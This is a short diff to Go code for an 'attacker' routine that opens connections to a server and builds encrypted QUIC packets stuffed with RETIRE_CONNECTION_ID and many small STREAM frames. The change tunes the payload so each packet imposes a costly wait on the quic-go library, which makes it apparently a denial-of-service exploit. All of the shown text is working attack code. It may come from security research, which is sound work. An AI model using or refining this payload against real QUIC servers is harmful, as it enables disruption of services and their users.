@@ -142,8 +142,12 @@ func (a *attacker) leaveRefusedConns(addr, protocol string) {
 			}
 			a.connects.Add(1)
 			batch[i] = w
-			frames := bytes.Repeat([]byte{retireIDFrame, 3}, 700) // a repetition costs quic-go nothing
 			for number := range uint32(costlyPacketCount) {
+				frames := bytes.Repeat([]byte{retireIDFrame, 3}, 65) // the longest wait, which costs quic-go nothing
+				for i := range uint32(212) {
+					offset := 64 + 212*number + i
+					frames = append(frames, streamFrame, 0, 0x40|byte(offset>>8), byte(offset), 1, 7)
+				}
 				w.costly = append(w.costly, w.keys.out.seal(*w.id, 100+number, frames)...)
 			}
 		})
